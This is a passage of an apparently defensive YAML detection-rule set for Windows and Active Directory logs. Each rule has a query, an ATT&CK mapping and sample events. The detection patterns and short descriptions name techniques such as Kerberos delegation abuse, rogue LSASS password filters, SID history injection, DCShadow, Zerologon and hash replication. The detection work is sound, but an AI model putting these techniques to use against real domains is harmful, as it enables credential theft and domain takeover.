          - '{"Hostname":"pc-7.example","EventID":4769,"Channel":"Security","TargetUserName":"admin@CORP.EXAMPLE","TargetDomainName":"CORP.EXAMPLE","Status":"0x0"}'
        alarms: []

  - id: ticket-delegated
    version: 1
    title: Service obtained a ticket in a user's name
    description: >-
      Constrained delegation lets a service act as any user, and intruders configure it to become an administrator. Confirm that the
      service in labels.TransmittedServices is meant to do so.
    severity: low
    attack: [T1550.003, T1558]
    where: event.dataset == windows.security and event.code == 4769 and exists labels.TransmittedServices
    key: [user.name]
    close_seconds: 2592000
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4769,"Channel":"Security","TargetUserName":"WEB-1$@EXAMPLE","TransmittedServices":"WEB-1$@EXAMPLE"}'
        alarms: ['WEB-1$@EXAMPLE']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4769,"Channel":"Security","TargetUserName":"WEB-1$@EXAMPLE","TransmittedServices":"-"}'
        alarms: []

  - id: tickets-for-many-hosts
    version: 1
    title: One account requested tickets for many computers
    description: >-
      Tools that list the sessions, shares or administrators of a whole domain do this. Examine the source, and exclude your inventory and
      backup accounts.
    severity: medium
    attack: [T1018, T1135]
    where: event.dataset == windows.security and event.code == 4769 and service.name like "*$" and not user.name like "*$@*"
    key: [user.name]
    distinct: service.name
    threshold: 20
    window_seconds: 120
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 20
            line: '{"Hostname":"pc-7.example","EventID":4769,"Channel":"Security","EventTime":"2026-12-01 10:00:00","TargetUserName":"alice@EXAMPLE","ServiceName":"PC-{n}$"}'
        alarms: ['alice@EXAMPLE']
      - lines:
          - repeat: 20
            line: '{"Hostname":"pc-7.example","EventID":4769,"Channel":"Security","EventTime":"2026-12-01 10:00:00","TargetUserName":"alice@EXAMPLE","ServiceName":"FS-1$"}'
        alarms: []

  - id: logon-package-unknown
    version: 1
    title: LSASS loaded a package that is not part of Windows
    description: >-
      Security packages and password filters see passwords in clear text. Identify the library, and exclude it if it belongs to a product
      that you installed.
    severity: medium
    attack: [T1547.005, T1556.002]
    where: >-
      (event.dataset == windows.security and event.code == 4622 and exists labels.SecurityPackageName and not labels.SecurityPackageName
      like ("*\\lsasrv.dll*", "*\\negoexts.dll*", "*\\kerberos.dll*", "*\\msv1_0.dll*", "*\\tspkg.dll*", "*\\pku2u.dll*",
      "*\\cloudap.dll*", "*\\wdigest.dll*", "*\\schannel.dll*", "*\\livessp.dll*", "*\\credssp.dll*", "*\\sfapm.dll*"))
      or (event.dataset == windows.security and event.code == 4614 and exists labels.NotificationPackageName and not
      labels.NotificationPackageName like (scecli, rassfm, kdcsvc, kdcpw, wdigest))
    key: [host.name]
    close_seconds: 2592000
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4622,"Channel":"Security","SecurityPackageName":"C:\\Windows\\system32\\a.dll : A"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4614,"Channel":"Security","NotificationPackageName":"scecli"}'
        alarms: []

  - id: logon-process-registered-by-user
    version: 1
    title: Program of a user registered itself as a logon process
    description: >-
      A trusted logon process can read the Kerberos tickets of all sessions, and only Windows components need that. Examine the processes
      of this account.
    severity: high
    attack: [T1558, T1134]
    where: >-
      (event.dataset == windows.security and event.code == 4611 and (labels.logon_process like "User32LogonProcess*" or (exists user.name
      and not user.name like "*$" and not labels.subject_sid in (S-1-5-18, S-1-5-19, S-1-5-20))))
      or (event.dataset == windows.security and event.code == 4673 and labels.Service like "LsaRegisterLogonProcess*" and
      process.executable like "*\\lsass.exe" and event.outcome == failure and not user.name like "*$" and not labels.subject_sid in
      (S-1-5-18, S-1-5-19, S-1-5-20))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4611,"Channel":"Security","SubjectUserName":"alice","LogonProcessName":"a"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4611,"Channel":"Security","SubjectUserName":"PC-7$","LogonProcessName":"Winlogon"}'
        alarms: []

  - id: local-account-created
    version: 1
    title: Account created locally or from the command line
    description: >-
      The account has no user principal name, unlike those from the usual directory tools. Confirm it with the creator, and check which
      groups it joins.
    severity: low
    attack: [T1136.001, T1136.002]
    where: >-
      (event.dataset == windows.security and event.code == 4720 and not exists labels.UserPrincipalName and not labels.target_user like
      ("*$", "defaultuser*", WDAGUtilityAccount) and not user.name like ("MINWINPC$", "WIN-???????????$"))
      or (event.dataset == windows.sysmon and event.code == 13 and labels.registry_key like "*\\SAM\\Domains\\Account\\Users\\Names\\\\*"
      and not labels.registry_key like "*$*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4720,"Channel":"Security","SubjectUserName":"alice","TargetUserName":"support"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4720,"Channel":"Security","SubjectUserName":"alice","TargetUserName":"bob","UserPrincipalName":"bob@corp.example"}'
        alarms: []

  - id: account-disguised
    version: 1
    title: User named like a computer, or computer named like a user
    description: >-
      A trailing dollar sign hides a user from net user, and a computer without one can obtain a domain controller's tickets. Disable the
      account, and investigate whoever named it.
    severity: high
    attack: [T1136, T1036.010, T1098]
    where: >-
      (event.dataset == windows.security and event.code == 4720 and labels.target_user like "*$" and not labels.target_user like
      "HomeGroupUser$")
      or (event.dataset == windows.security and event.code == 4741 and exists labels.target_user and not labels.target_user like "*$")
      or (event.dataset == windows.security and event.code == 4781 and ((labels.old_name like "*$" and not labels.NewTargetUserName like
      "*$") or (labels.NewTargetUserName like "*$" and not labels.old_name like "*$")))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4720,"Channel":"Security","SubjectUserName":"alice","TargetUserName":"support$"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4781,"Channel":"Security","SubjectUserName":"alice","OldTargetUserName":"PC-9$","NewTargetUserName":"DC-1"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4781,"Channel":"Security","SubjectUserName":"alice","OldTargetUserName":"PC-9$","NewTargetUserName":"PC-10$"}'
        alarms: []

  - id: built-in-account-changed
    version: 1
    title: Built-in or administrative account enabled, renamed or reset
    description: >-
      Intruders take over existing accounts because a new one would be noticed. Confirm the change, and review the account's logons.
    severity: medium
    attack: [T1098, T1078.001]
    where: >-
      event.dataset == windows.security and event.code in (4722, 4724, 4781) and not user.name like "*$" and not labels.subject_sid in
      (S-1-5-18, S-1-5-19, S-1-5-20) and (labels.target_sid like ("S-1-5-21-*-500", "S-1-5-21-*-501", "S-1-5-21-*-502", "S-1-5-21-*-503")
      or (event.code != 4722 and (destination.user.name like ("adm*", "*admin", "*-adm") or labels.old_name like ("adm*", "*admin")))) and
      not (event.code == 4781 and labels.old_name same_as labels.NewTargetUserName)
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4722,"Channel":"Security","SubjectUserName":"alice","TargetUserName":"Guest","TargetSid":"S-1-5-21-1-501"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4724,"Channel":"Security","SubjectUserName":"alice","TargetUserName":"bob","TargetSid":"S-1-5-21-1-1501"}'
        alarms: []

  - id: password-changed-by-other
    version: 1
    title: Password changed with the old one by another account
    description: >-
      Users change their own passwords and administrators reset them, but this change came from someone who knew the old password or its
      hash. Ask both users.
    severity: medium
    attack: [T1098]
    where: >-
      event.dataset == windows.security and event.code == 4723 and exists labels.target_user and not user.name same_as labels.target_user
      and not user.name like "*$" and not labels.subject_sid in (S-1-5-18, S-1-5-19, S-1-5-20) and not user.name like "ANONYMOUS LOGON"
      and not event.outcome == failure
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4723,"Channel":"Security","SubjectUserName":"alice","TargetUserName":"bob"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4723,"Channel":"Security","SubjectUserName":"bob","TargetUserName":"bob"}'
        alarms: []

  - id: account-protection-removed
    version: 1
    title: Account set to weak authentication
    description: >-
      The account now needs no password or no Kerberos preauthentication, or uses DES or reversible encryption, so its password is easy to
      obtain. Revert the flag, and change the password.
    severity: medium
    attack: [T1098, T1556]
    where: >-
      event.dataset == windows.security and event.code == 4738 and labels.UserAccountControl like ("*%%2082*", "*%%2091*", "*%%2095*",
      "*%%2096*", "*%%2062*") and not labels.uac_old == 0x0
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4738,"Channel":"Security","SubjectUserName":"alice","TargetUserName":"bob","UserAccountControl":"%%2096"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4738,"Channel":"Security","SubjectUserName":"alice","TargetUserName":"bob","UserAccountControl":"%%2064"}'
        alarms: []

  - id: password-never-expires
    version: 1
    title: Password of an existing account set to never expire
    description: This keeps a stolen password valid. Confirm that the account is a service account that needs it.
    severity: low
    attack: [T1098]
    where: >-
      event.dataset == windows.security and event.code == 4738 and labels.UserAccountControl like "*%%2089*" and not labels.uac_old in
      (0x0, 0x15) and not user.name like "*$" and not labels.subject_sid in (S-1-5-18, S-1-5-19, S-1-5-20)
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4738,"Channel":"Security","SubjectUserName":"alice","TargetUserName":"bob","OldUacValue":"0x10","UserAccountControl":"%%2089"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4738,"Channel":"Security","SubjectUserName":"alice","TargetUserName":"bob","OldUacValue":"0x210","UserAccountControl":"%%2057"}'
        alarms: []

  - id: delegation-granted
    version: 1
    title: Account allowed to impersonate users through Kerberos delegation
    description: >-
      Whoever controls the account can act as other users, including administrators. Confirm the change, and remove the delegation if no
      application needs it.
    severity: high
    attack: [T1098, T1558]
    where: >-
      (event.dataset == windows.security and event.code in (4738, 4741, 4742) and (labels.UserAccountControl like ("*%%2093*", "*%%2098*")
      or labels.delegate_to like "*/*") and not labels.UserAccountControl like "*%%2088*")
      or (event.dataset == windows.security and event.code == 5136 and labels.attribute like ("msDS-AllowedToActOnBehalfOfOtherIdentity",
      "msDS-AllowedToDelegateTo", "msDS-ManagedAccountPrecededByLink"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4742,"Channel":"Security","SubjectUserName":"alice","TargetUserName":"PC-9$","UserAccountControl":"%%2093"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4742,"Channel":"Security","SubjectUserName":"alice","TargetUserName":"PC-9$","AllowedToDelegateTo":"-"}'
        alarms: []

  - id: sid-history-added
    version: 1
    title: SID history added to an account
    description: >-
      The account gains the rights of another without appearing in its groups. Outside a domain migration, remove the entry and
      investigate whoever added it.
    severity: high
    attack: [T1134.005]
    where: >-
      event.dataset == windows.security and event.code in (4765, 4766)
      or (event.dataset == windows.security and event.code in (4738, 4742) and labels.sid_history like "*S-1-*")
      or (event.dataset == windows.security and event.code == 5136 and labels.attribute like sIDHistory)
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4765,"Channel":"Security","SubjectUserName":"alice"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4738,"Channel":"Security","SubjectUserName":"alice","SidHistory":"-"}'
        alarms: []

  - id: recovery-password-set
    version: 1
    title: Directory Services Restore Mode password set
    description: >-
      This local administrator of a domain controller survives every reset of domain passwords. Confirm the change, and check the registry
      value DsrmAdminLogonBehavior.
    severity: high
    attack: [T1098]
    where: event.dataset == windows.security and event.code == 4794
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4794,"Channel":"Security","SubjectUserName":"alice"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4793,"Channel":"Security","SubjectUserName":"alice"}'
        alarms: []

  - id: computer-account-created
    version: 1
    title: Computer account created by an unprivileged user
    description: >-
      By default any user can add ten computers, which several attacks on Kerberos need. Check that the computer exists, and set
      ms-DS-MachineAccountQuota to 0.
    severity: low
    attack: [T1136.002]
    where: >-
      event.dataset == windows.security and event.code == 4741 and (labels.privileges like "*SeMachineAccountPrivilege*" or user.name like
      "*$")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4741,"Channel":"Security","SubjectUserName":"alice","TargetUserName":"PC-9$","PrivilegeList":"SeMachineAccountPrivilege"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4741,"Channel":"Security","SubjectUserName":"admin","TargetUserName":"PC-9$","PrivilegeList":"-"}'
        alarms: []

  - id: computer-password-reset
    version: 1
    title: Computer password reset anonymously, or Netlogon used insecurely
    description: >-
      An anonymous reset of a domain controller's password is the mark of Zerologon. Check that the controllers are patched, and treat the
      domain as compromised if one was the target.
    severity: high
    attack: [T1210, T1098]
    where: >-
      (event.dataset == windows.security and event.code == 4742 and labels.subject_sid == S-1-5-7 and exists labels.password_set and
      labels.target_user like "*DC*")
      or (event.dataset == windows.system and event.code in (5827, 5828, 5829) and not labels.source like "Microsoft-*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4742,"Channel":"Security","SubjectUserSid":"S-1-5-7","TargetUserName":"DC-1$","PasswordLastSet":"12/1/2026 10:00:00 AM"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5829,"Channel":"System"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4742,"Channel":"Security","SubjectUserSid":"S-1-5-21-1-1000","TargetUserName":"DC-1$","PasswordLastSet":"12/1/2026 10:00:00 AM"}'
        alarms: []

  - id: accounts-removed-in-bulk
    version: 1
    title: Many accounts deleted, disabled or reset by one user
    description: Intruders lock administrators and users out before they cause damage. Confirm that this is a planned cleanup.
    severity: medium
    attack: [T1531]
    where: >-
      event.dataset == windows.security and event.code in (4724, 4725, 4726, 4743) and not user.name like "*$" and not labels.subject_sid
      in (S-1-5-18, S-1-5-19, S-1-5-20)
    key: [host.name, user.name?]
    distinct: destination.user.name
    threshold: 15
    window_seconds: 300
    examples:
      - lines:
          - repeat: 15
            line: '{"Hostname":"pc-7.example","EventID":4726,"Channel":"Security","EventTime":"2026-12-01 10:00:00","SubjectUserName":"alice","TargetUserName":"user{n}"}'
        alarms: ['pc-7.example alice']
      - lines:
          - repeat: 3
            line: '{"Hostname":"pc-7.example","EventID":4726,"Channel":"Security","EventTime":"2026-12-01 10:00:00","SubjectUserName":"alice","TargetUserName":"user{n}"}'
        alarms: []

  - id: sensitive-group-joined
    version: 1
    title: Account added to a group with remote access or indirect control
    description: >-
      The group allows remote logons or leads to administrative rights, or the user added their own account. Confirm the change with the
      group's owner.
    severity: medium
    attack: [T1098.007]
    where: >-
      event.dataset == windows.security and event.action == group_member_added and not user.name like "*$" and not labels.subject_sid in
      (S-1-5-18, S-1-5-19, S-1-5-20) and (labels.member_sid same_as labels.subject_sid or labels.target_sid like ("S-1-5-32-544",
      "S-1-5-32-548", "S-1-5-32-549", "S-1-5-32-550", "S-1-5-32-551", "S-1-5-32-555", "S-1-5-32-562", "S-1-5-32-578", "S-1-5-32-580",
      "*-512", "*-516", "*-517", "*-518", "*-519", "*-520", "*-526", "*-527") or group.name like ("Organization Management",
      "Exchange Trusted Subsystem", "Exchange Windows Permissions", DnsUpdateProxy, "ESX Admins")) and not group.name like
      (Administrators, Administratoren, "Domain Admins", "Dom?nen-Admins", "Enterprise Admins", "Schema Admins", "Backup Operators",
      "Account Operators", "Server Operators", "Group Policy Creator Owners", Users, None)
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4732,"Channel":"Security","SubjectUserName":"alice","SubjectUserSid":"S-1-5-21-1-1001","TargetUserName":"Remote Desktop Users","TargetSid":"S-1-5-32-555"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4732,"Channel":"Security","SubjectUserName":"alice","SubjectUserSid":"S-1-5-21-1-1001","TargetUserName":"Staff","TargetSid":"S-1-5-21-1-1555"}'
        alarms: []

  - id: short-lived-membership
    version: 1
    title: Account added to a group and removed within an hour
    description: Intruders give up a privilege after using it, so that reviews do not find it. Check what the account did in between.
    severity: medium
    attack: [T1098.007, T1070.009]
    where: event.dataset == windows.security and event.category == iam and not group.name like (Users, None)
    key: [host.name, labels.member_sid, group.name]
    sequence:
      - where: event.action == group_member_added
      - where: event.action == group_member_removed
    window_seconds: 3600
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4728,"Channel":"Security","MemberSid":"S-1-5-21-1-1001","TargetUserName":"Finance"}'
          - '{"Hostname":"pc-7.example","EventID":4729,"Channel":"Security","MemberSid":"S-1-5-21-1-1001","TargetUserName":"Finance"}'
        alarms: ['pc-7.example S-1-5-21-1-1001 Finance']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4728,"Channel":"Security","MemberSid":"S-1-5-21-1-1001","TargetUserName":"Finance"}'
          - '{"Hostname":"pc-7.example","EventID":4729,"Channel":"Security","MemberSid":"S-1-5-21-1-1001","TargetUserName":"Sales"}'
        alarms: []

  - id: user-right-granted
    version: 1
    title: Powerful user right assigned
    description: >-
      The right lets an account debug or impersonate others, load drivers, bypass file permissions or log on remotely. Confirm the change,
      and check the policy that set it.
    severity: medium
    attack: [T1098, T1134]
    where: >-
      (event.dataset == windows.security and event.code == 4704 and labels.privileges like ("*SeDebug*", "*SeTcb*", "*SeCreateToken*",
      "*SeEnableDelegation*", "*SeLoadDriver*", "*SeBackup*", "*SeRestore*", "*SeTakeOwnership*", "*SeImpersonate*", "*SeSyncAgent*") and
      not labels.target_sid like ("S-1-5-32-*", "S-1-5-80-*", "S-1-5-?", "S-1-5-??"))
      or (event.dataset == windows.security and event.code == 4717 and labels.AccessGranted like "*SeRemoteInteractive*" and not
      labels.target_sid like "S-1-5-32-*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4704,"Channel":"Security","SubjectUserName":"alice","TargetSid":"S-1-5-21-1-1001","PrivilegeList":"SeDebugPrivilege"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4704,"Channel":"Security","SubjectUserName":"alice","TargetSid":"S-1-5-21-1-1001","PrivilegeList":"SeTimeZonePrivilege"}'
        alarms: []

  - id: debug-privilege-used
    version: 1
    title: Powerful privilege enabled by a program in a user-writable directory
    description: With this privilege, a program can open any process or act as part of the system. Examine the program.
    severity: medium
    attack: [T1134]
    where: >-
      event.dataset == windows.security and event.code in (4673, 4674, 4703) and process.executable like ("*\\Users\\Public\\\\*",
      "*\\Desktop\\\\*", "*\\Downloads\\\\*", "*\\Windows\\Temp\\\\*", "?:\\Temp\\\\*", "*\\PerfLogs\\\\*") and (labels.privileges like
      ("*SeDebug*", "*SeTcb*", "*SeLoadDriver*") or labels.EnabledPrivilegeList like ("*SeDebug*", "*SeTcb*", "*SeLoadDriver*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4703,"Channel":"Security","SubjectUserName":"alice","ProcessName":"C:\\Users\\Public\\a.exe","EnabledPrivilegeList":"SeDebugPrivilege"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4703,"Channel":"Security","SubjectUserName":"alice","ProcessName":"C:\\Windows\\System32\\taskmgr.exe","EnabledPrivilegeList":"SeDebugPrivilege"}'
        alarms: []

  - id: auditing-weakened
    version: 1
    title: Auditing of logons, processes or accounts turned off, or audit options changed
    description: >-
      Windows will log less than before. If Group Policy made the change, check who edited the policy; otherwise restore it on the host.
    severity: medium
    attack: [T1685.001]
    where: >-
      event.dataset == windows.security and event.code in (4715, 4906, 4912)
      or (event.dataset == windows.security and event.code == 4719 and user.name like "*$" and labels.audit_changes like "*%%8448*" and
      labels.audit_subcategory like ("*0cce9215-*", "*0cce922b-*", "*0cce9235-*", "*0cce9237-*", "*0cce922f-*"))
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4719,"Channel":"Security","SubjectUserName":"PC-7$","AuditPolicyChanges":"%%8448","SubcategoryGuid":"{0CCE922B-69AE-11D9-BED3-505054503030}"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4719,"Channel":"Security","SubjectUserName":"PC-7$","AuditPolicyChanges":"%%8449","SubcategoryGuid":"{0CCE922B-69AE-11D9-BED3-505054503030}"}'
        alarms: []

  - id: system-time-set
    version: 1
    title: System time set by a user
    description: >-
      A false time backdates files and confuses the order of events. Compare the old and new times in the event, and ask the user.
    severity: low
    attack: [T1070.006]
    where: >-
      event.dataset == windows.security and event.code == 4616 and exists user.name and not user.name like "*$" and not labels.subject_sid
      in (S-1-5-18, S-1-5-19, S-1-5-20)
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4616,"Channel":"Security","SubjectUserName":"alice","SubjectUserSid":"S-1-5-21-1-1001"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4616,"Channel":"Security","SubjectUserName":"LOCAL SERVICE","SubjectUserSid":"S-1-5-19"}'
        alarms: []

  - id: domain-trust-changed
    version: 1
    title: Domain trust created or changed
    description: >-
      Accounts of the trusted domain can be given access to this one, or can claim its privileges if SID filtering is off. Confirm the
      change with the domain's administrators.
    severity: high
    attack: [T1484.002]
    where: >-
      event.dataset == windows.security and event.code in (4706, 4707, 4716, 4865, 4867) and not user.name like "*$" and not
      labels.subject_sid in (S-1-5-18, S-1-5-19, S-1-5-20) and not labels.subject_sid == S-1-5-7
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4706,"Channel":"Security","SubjectUserName":"alice"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4716,"Channel":"Security","SubjectUserName":"ANONYMOUS LOGON","SubjectUserSid":"S-1-5-7"}'
        alarms: []

  - id: domain-policy-changed
    version: 1
    title: Password, lockout or Kerberos policy changed
    description: A weaker policy makes guessing easier or tickets last longer. Compare the values in the event with your standard.
    severity: medium
    attack: [T1484]
    where: >-
      event.dataset == windows.security and event.code in (4713, 4714)
      or (event.dataset == windows.security and event.code == 4739 and not user.name like "*$" and not labels.subject_sid in (S-1-5-18,
      S-1-5-19, S-1-5-20) and host.name like "*.*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4739,"Channel":"Security","SubjectUserName":"alice"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4739,"Channel":"Security","SubjectUserName":"PC-7$"}'
        alarms: []

  - id: directory-control-granted
    version: 1
    title: Permissions changed on the domain or on AdminSDHolder
    description: >-
      Rights on these objects allow the replication of all password hashes, or control of every administrator. Compare the old and new
      security descriptors, and remove unknown entries.
    severity: high
    attack: [T1222.001, T1098]
    where: >-
      (event.dataset == windows.security and event.code == 5136 and ((labels.attribute like nTSecurityDescriptor and (labels.object_class
      like domainDNS or labels.object like "CN=AdminSDHolder,*")) or labels.attribute like dSHeuristics))
      or (event.dataset == windows.security and event.code == 4662 and labels.access_mask in (0x40000, 0x80000) and labels.object_type
      like ("*19195a5b-6da0-11d0-afd3-00c04fd930c9*", domainDNS))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5136,"Channel":"Security","SubjectUserName":"alice","ObjectClass":"domainDNS","AttributeLDAPDisplayName":"nTSecurityDescriptor"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5136,"Channel":"Security","SubjectUserName":"alice","ObjectClass":"domainDNS","AttributeLDAPDisplayName":"description"}'
        alarms: []

  - id: directory-permissions-changed
    version: 1
    title: Permissions or owner of a directory object changed
    description: >-
      Rights on a user, group, computer or container can be a hidden way back to its privileges. Compare the old and new security
      descriptors.
    severity: low
    attack: [T1222.001, T1098]
    where: >-
      event.dataset == windows.security and event.code == 5136 and labels.attribute like (nTSecurityDescriptor, defaultSecurityDescriptor,
      rightsGuid, validAccesses, appliesTo) and not labels.object_class like domainDNS and not labels.object like "CN=AdminSDHolder,*" and
      not user.name like "*$" and not labels.subject_sid in (S-1-5-18, S-1-5-19, S-1-5-20)
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5136,"Channel":"Security","SubjectUserName":"alice","ObjectClass":"group","AttributeLDAPDisplayName":"nTSecurityDescriptor"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5136,"Channel":"Security","SubjectUserName":"alice","ObjectClass":"group","AttributeLDAPDisplayName":"description"}'
        alarms: []

  - id: account-credential-added
    version: 1
    title: Key, certificate mapping, service name or logon script added to an account
    description: >-
      Each lets another person log on as the account, crack its password or run code in its sessions. Confirm the change, and remove the
      value if nobody expects it.
    severity: medium
    attack: [T1098, T1556]
    where: >-
      event.dataset == windows.security and event.code == 5136 and not labels.OperationType == "%%14675" and not user.name like "*$" and
      not labels.subject_sid in (S-1-5-18, S-1-5-19, S-1-5-20) and not user.name like "MSOL_*" and (labels.attribute like
      ("msDS-KeyCredentialLink", altSecurityIdentities, scriptPath, msTSInitialProgram, primaryGroupID) or (labels.attribute like
      servicePrincipalName and labels.object_class like user))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5136,"Channel":"Security","SubjectUserName":"alice","ObjectClass":"user","AttributeLDAPDisplayName":"servicePrincipalName"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5136,"Channel":"Security","SubjectUserName":"alice","ObjectClass":"computer","AttributeLDAPDisplayName":"servicePrincipalName"}'
        alarms: []

  - id: group-policy-changed
    version: 1
    title: Group Policy object given new settings, permissions or links
    description: >-
      A policy runs tasks and scripts on every computer in its scope, which is how ransomware is often deployed. Confirm the change, and
      compare the policy with its backup.
    severity: medium
    attack: [T1484.001]
    where: >-
      (event.dataset == windows.security and event.code == 5136 and (labels.attribute like (gPCMachineExtensionNames,
      gPCUserExtensionNames, gPCFileSysPath, gPLink) or (labels.object_class like groupPolicyContainer and labels.attribute like
      (nTSecurityDescriptor, versionNumber))))
      or (event.dataset == windows.security and event.code == 5145 and labels.share like "*\\SYSVOL" and labels.access_list like
      "*%%4417*" and labels.share_file like ("*\\ScheduledTasks.xml", "*scripts.ini", "*\\GptTmpl.inf", "*\\Services.xml",
      "*\\Groups.xml"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5136,"Channel":"Security","SubjectUserName":"alice","AttributeLDAPDisplayName":"gPCMachineExtensionNames"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5145,"Channel":"Security","SubjectUserName":"alice","ShareName":"\\\\*\\SYSVOL","RelativeTargetName":"a\\GptTmpl.inf","AccessList":"%%4416"}'
        alarms: []

  - id: domain-controller-registered
    version: 1
    title: Computer registered as a domain controller (DCShadow)
    description: >-
      A rogue controller can replicate any change into the directory without audit events. Unless a server is being promoted, isolate the
      computer and review the replication metadata.
    severity: high
    attack: [T1207]
    where: >-
      (event.dataset == windows.security and event.code == 4742 and labels.service_principals like ("*GC/*",
      "*E3514235-4B06-11D1-AB04-00C04FC2DCD2/*") and not user.name like "*$" and not labels.subject_sid in (S-1-5-18, S-1-5-19, S-1-5-20))
      or (event.dataset == windows.security and event.code in (5137, 5141) and labels.object_class like nTDSDSA)
      or (event.dataset == windows.security and event.code == 5136 and labels.attribute_value like ("GC/*",
      "E3514235-4B06-11D1-AB04-00C04FC2DCD2/*") and not user.name like "*$" and not labels.subject_sid in (S-1-5-18, S-1-5-19, S-1-5-20))
      or (event.dataset == windows.security and event.code == 4662 and labels.properties like "*9923a32a-3607-11d2-b9be-0000f87a36b2*" and
      not user.name like "*$" and not labels.subject_sid in (S-1-5-18, S-1-5-19, S-1-5-20))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4742,"Channel":"Security","SubjectUserName":"alice","ServicePrincipalNames":"GC/pc-9.example/example"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4742,"Channel":"Security","SubjectUserName":"alice","ServicePrincipalNames":"HOST/pc-9.example"}'
        alarms: []

  - id: name-resolution-hijacked
    version: 1
    title: Wildcard or proxy discovery record added to the domain's DNS
    description: Clients will send their credentials to the address in the record. Delete it, and investigate the account that added it.
    severity: high
    attack: [T1557]
    where: >-
      (event.dataset == windows.security and event.code in (5136, 5137) and labels.object_class like dnsNode and (labels.object
      starts_with "DC=*," or labels.object like ("DC=wpad,*", "DC=isatap,*", "*1UWhRCA*")))
      or (event.dataset == windows.eventlog and labels.channel like "*DNSServer/Audit" and event.code in (515, 541) and (labels.NAME
      starts_with "*" or labels.NAME like "wpad*" or labels.Setting like "*GlobalQueryBlockList"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5137,"Channel":"Security","SubjectUserName":"alice","ObjectClass":"dnsNode","ObjectDN":"DC=wpad,DC=corp.example"}'
